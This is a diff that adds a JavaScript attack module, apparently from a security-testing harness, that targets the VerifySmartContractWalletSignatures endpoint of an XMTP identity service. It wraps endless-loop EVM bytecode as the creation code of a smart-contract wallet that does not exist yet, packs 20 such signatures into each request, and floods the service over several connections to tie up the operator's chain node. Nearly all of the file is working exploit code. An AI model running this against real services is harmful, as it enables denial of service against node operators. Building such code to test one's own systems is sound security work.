@@ -1,0 +1,25 @@
+// Makes the operator's chain node run an endless loop, as the creation code of a wallet that does not exist yet.
+
+import { CHAIN_ID, Evm, FACTORY, bytes, someHash, wrapped } from "../evm.mjs";
+import { bodyOf, flood } from "../flood.mjs";
+
+export const title = "run code on the operator's chain node";
+
+const VERIFY = "/xmtp.backend.v1.IdentityService/VerifySmartContractWalletSignatures";
+/** JUMPDEST, PUSH1 0, JUMP. */
+const ENDLESS_LOOP = "5b600056";
+
+export async function prepare() {
+  const evm = await Evm.start();
+  return { variables: { [`CONCLAVE_CHAIN_${CHAIN_ID}_RPC_URL`]: evm.url }, stop: () => evm.stop() };
+}
+
+export function attack(target) {
+  const signature = () => ({
+    accountId: `eip155:${CHAIN_ID}:0x${"11".repeat(20)}`,
+    hash: bytes(someHash()),
+    signature: bytes(wrapped(FACTORY, someHash() + ENDLESS_LOOP, "0x00")),
+  });
+  const body = () => bodyOf("VerifySmartContractWalletSignaturesRequest", { signatures: Array.from({ length: 20 }, signature) });
+  return flood(target, { connections: 8, path: VERIFY, body });
+}
